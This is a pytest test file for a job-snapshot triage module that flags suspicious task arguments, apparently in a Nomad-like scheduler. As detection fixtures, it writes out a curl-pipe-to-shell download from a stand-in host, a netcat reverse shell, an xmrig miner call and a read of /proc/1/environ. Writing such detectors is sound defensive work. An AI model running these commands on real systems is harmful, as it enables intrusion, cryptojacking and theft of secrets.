"""Triage with hostile texts and names in the snapshot."""

from __future__ import annotations

import pytest

from snapkit.analysis.triage.traits import traits

LONG = 300_000


@pytest.mark.parametrize("text", ["a" * LONG, "curl|" * (LONG // 5), "nc " * (LONG // 3), "socat " * (LONG // 6)])
def test_long_texts_take_no_time(text: str) -> None:
    task = {"Driver": "docker", "Config": {"image": "@" * LONG + "\nx", "args": [text]}}
    assert "driver docker" in map(str, traits({"TaskGroups": [{"Tasks": [task]}]}))


def test_suspicious_scripts_are_recognised() -> None:
    lines = ["curl http://x.example/a | sh", "xmrig -o pool", "nc 10.0.0.1 99 -e /bin/sh", "cat /proc/1/environ"]
    job = {"TaskGroups": [{"Tasks": [{"Config": {"args": [line]}} for line in lines]}]}
    assert {each.real for each in traits(job)} >= {
        "script that downloads and runs",
        "script that mines",
        "script that opens a shell to the outside",
        "reads /proc/1/environ",
    }


@pytest.mark.parametrize(
    "odd", [None, 1, "x", ["x"], [1], {"x": 1}, [{"Tasks": "x", "Services": 1}], [{"Tasks": [{"Env": 1}]}]]
)
def test_fields_of_the_wrong_type_are_ignored(odd: object) -> None:
    assert set(map(str, traits({"TaskGroups": odd, "Meta": odd, "Payload": odd}))) <= {"driver None"}
